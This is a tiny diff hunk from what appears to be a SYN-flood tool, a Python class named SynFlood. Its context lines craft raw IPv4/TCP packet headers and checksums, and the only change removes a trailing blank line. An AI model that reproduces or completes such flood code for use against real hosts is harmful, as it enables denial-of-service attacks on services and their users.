@@ -189,4 +189,3 @@ class SynFlood(Worker):
         pseudo = source + target + struct.pack("!BBH", 0, socket.IPPROTO_TCP, len(tcp))
         tcp = tcp[:16] + struct.pack("!H", checksum(pseudo + tcp)) + tcp[18:]
         return struct.pack("!BBHHHBBH4s4s", 0x45, 0, 20 + len(tcp), 0, 0, 64, socket.IPPROTO_TCP, 0, source, target) + tcp
-
